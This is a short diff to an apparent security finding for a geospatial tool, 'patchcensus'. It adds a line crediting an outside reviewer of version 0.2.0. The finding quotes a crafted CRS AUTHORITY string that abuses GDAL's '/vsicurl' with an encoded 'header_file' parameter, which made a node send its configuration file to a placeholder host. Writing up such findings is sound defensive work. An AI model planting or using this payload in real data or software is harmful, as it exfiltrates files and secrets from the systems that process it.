@@ -1,5 +1,7 @@
 # S1: a CRS's authority made a node send out its own files
 
+Found by an outside reviewer of 0.2.0.
+
 **How it showed.** An analyst's polygons had a CRS that ended in `AUTHORITY["/vsicurl?header_fil%65=PATH&url=http","//HOST/a"]`.
 The control node sent the lines of its configuration to that host. The CRS of a GeoTIFF or of a stored map did the same, and so did
 a file given to `patchcensus run`.
